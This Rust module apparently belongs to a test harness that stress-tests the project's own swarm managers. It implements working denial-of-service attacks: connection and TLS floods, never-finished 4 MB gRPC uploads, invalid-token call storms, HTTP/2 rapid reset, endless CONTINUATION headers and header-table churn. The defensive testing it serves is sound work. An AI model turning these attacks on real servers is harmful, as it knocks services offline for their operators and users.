//! Attackers that have no certificate. Each attacker runs until it is stopped.

use std::collections::VecDeque;
use std::convert::Infallible;
use std::io;
use std::net::SocketAddr;
use std::time::Duration;

use bytes::Bytes;
use http_body_util::StreamBody;
use hyper::Request;
use hyper::body::Frame;
use hyper_util::rt::{TokioExecutor, TokioIo};
use prost::Message as _;
use skep_proto::pb;
use tokio::net::TcpStream;
use tokio::time::timeout;
use tokio_stream::StreamExt;

use super::Target;
use super::wire::{
    CONTINUATION, END_HEADERS, END_STREAM, HEADERS, RST_STREAM, RawClient, SETTINGS, connect, frame, header, request,
};

/// Maximum number of connections that an attacker keeps open to all managers together.
const HELD_MAX: usize = 6 * super::FILES;

/// Opens connections as fast as possible and sends nothing.
pub(super) async fn silent_connections(target: Target) {
    // The number of connections exceeds the combined file descriptor limit of all managers.
    let flood = target.managers.len() * (super::FILES + 200);
    hold(target, flood, async |manager| TcpStream::connect(manager).await).await;
}

/// Opens connections as fast as possible, completes the TLS handshake, and sends nothing more.
pub(super) async fn silent_tls_connections(target: Target) {
    // 150 connections are enough for full load. Each manager has a low file descriptor limit, and
    // keeps only about 14 of these connections open.
    hold(target, 150, connect).await;
}

/// Opens connections in an endless loop, and keeps the newest ones open. The parameter `flood` is
/// the number of connections at which the attack reaches full load.
async fn hold<C>(target: Target, flood: usize, open: impl AsyncFn(SocketAddr) -> io::Result<C>) {
    let (mut held, mut tried) = (VecDeque::new(), 0);
    for manager in target.managers.iter().cycle() {
        if let Ok(Ok(connection)) = timeout(Duration::from_millis(500), open(*manager)).await {
            held.push_back(connection);
        }
        tried += 1;
        if tried == flood {
            target.report_full_strength();
        }
        if held.len() > HELD_MAX {
            held.pop_front();
        }
    }
}

/// Sends several hundred 4 MB join requests on each connection, but never their last byte.
pub(super) async fn unfinished_joins(target: Target) {
    target.report_full_strength();
    let rest = Bytes::from(vec![0; (4 << 20) - 6]);
    let mut held = Vec::new();
    for manager in target.managers.iter().cycle() {
        let Ok(stream) = connect(*manager).await else { continue };
        let Ok((mut calls, connection)) =
            hyper::client::conn::http2::handshake(TokioExecutor::new(), TokioIo::new(stream)).await
        else {
            continue;
        };
        held.push(tokio::spawn(connection));
        for _ in 0..421 {
            if calls.ready().await.is_err() {
                break;
            }
            let request = Request::post("http://swarm-manager/skep.v1.Ca/Join")
                .header("content-type", "application/grpc")
                .header("te", "trailers");
            held.push(tokio::spawn({
                let answer = calls.send_request(request.body(unfinished(rest.clone())).unwrap());
                async move { answer.await.map(drop) }
            }));
        }
    }
}

/// Returns a request body that announces 4 MB, but never sends its last byte.
fn unfinished(rest: Bytes) -> impl hyper::body::Body<Data = Bytes, Error = Infallible> + Send + Unpin {
    let length: u32 = (4 << 20) - 5;
    let head = Bytes::from([&[0], &length.to_be_bytes()[..]].concat());
    let parts = tokio_stream::iter([head, rest]).map(|part| Ok(Frame::data(part)));
    StreamBody::new(parts.chain(tokio_stream::pending()))
}

/// Sends invalid calls on several connections. These are joins with a wrong or missing token,
/// requests to undo unknown joins, and a call that needs a certificate.
pub(super) async fn refused_calls(target: Target, wrong_token: &str) {
    target.report_full_strength();
    let attempt = || (0..2).flat_map(|_| uuid::Uuid::new_v4().into_bytes()).collect::<Vec<u8>>();
    let join = |token: &str, attempt| {
        pb::JoinRequest { token: token.to_owned(), csr: "none".to_owned(), attempt, ..Default::default() }
            .encode_to_vec()
    };
    let strike = async |(manager, is_patient): (SocketAddr, bool)| {
        let Ok(mut wire) = RawClient::open(manager).await else { return };
        for _ in 0..if is_patient { usize::MAX } else { 1 } {
            let calls = [
                (
                    "/skep.v1.Ca/Withdraw",
                    pb::WithdrawRequest { attempt: attempt(), token: String::new() }.encode_to_vec(),
                ),
                ("/skep.v1.Ca/Join", join("", attempt())),
                ("/skep.v1.Ca/Join", join("", Vec::new())),
                ("/skep.v1.Ca/Join", join(wrong_token, Vec::new())),
                ("/skep.v1.Control/ListTasks", Vec::new()),
            ];
            for (path, message) in calls {
                if wire.call(path, &message).await.is_err() {
                    return;
                }
            }
        }
    };
    // The managers throttle a connection after its first few calls. Half of the clients keep their
    // connection anyway. The other half reconnect before they are throttled.
    let all = target.managers.iter().flat_map(|manager| (0..8).map(|number| (*manager, number % 2 == 0)));
    let each = all.map(async |one| {
        loop {
            strike(one).await;
        }
    });
    futures_util::future::join_all(each).await;
}

/// Opens and resets streams without waiting for answers.
pub(super) async fn rapid_reset(target: Target) {
    repeat(target, async |wire| {
        let burst = |_| {
            let stream = wire.stream();
            let open = frame(HEADERS, END_HEADERS | END_STREAM, stream, &request("/skep.v1.Ca/GetRoot"));
            [open, frame(RST_STREAM, 0, stream, &8_u32.to_be_bytes())].concat()
        };
        let frames: Vec<u8> = (0..1_000).flat_map(burst).collect();
        wire.send(&frames).await
    })
    .await;
}

/// Sends requests whose headers never end.
pub(super) async fn endless_headers(target: Target) {
    let more = frame(CONTINUATION, 0, 1, &header("x", &"y".repeat(100)).repeat(100));
    repeat(target, async |wire| {
        if wire.stream() == 1 {
            wire.send(&frame(HEADERS, 0, 1, &request("/skep.v1.Ca/GetRoot"))).await?;
        }
        wire.send(&more).await
    })
    .await;
}

/// Changes the size of the HTTP/2 header table again and again, between requests and inside
/// requests.
pub(super) async fn changing_header_table(target: Target) {
    repeat(target, async |wire| {
        for size in [0_u32, 4_096, 1, u32::MAX, 100] {
            let setting = [&[0, 1], &size.to_be_bytes()[..]].concat();
            wire.send(&frame(SETTINGS, 0, 0, &setting)).await?;
            wire.call("/skep.v1.Ca/GetRoot", &[]).await?;
            // Set the table size twice before the headers: to 0, then to 30 bytes. *Source*: RFC
            // 7541, section 6.3.
            let block = [&[0x20, 0x3e], &request("/skep.v1.Ca/GetRoot")[..]].concat();
            let stream = wire.stream();
            wire.send(&frame(HEADERS, END_HEADERS | END_STREAM, stream, &block)).await?;
            wire.finish(stream).await?;
        }
        Ok(())
    })
    .await;
}

/// Runs an attack on one connection until the manager closes it, then repeats the attack on a new
/// connection.
async fn repeat(target: Target, strike: impl AsyncFn(&mut RawClient) -> io::Result<()>) {
    target.report_full_strength();
    for manager in target.managers.iter().cycle() {
        let Ok(mut wire) = RawClient::open(*manager).await else { continue };
        while strike(&mut wire).await.is_ok() {}
    }
}
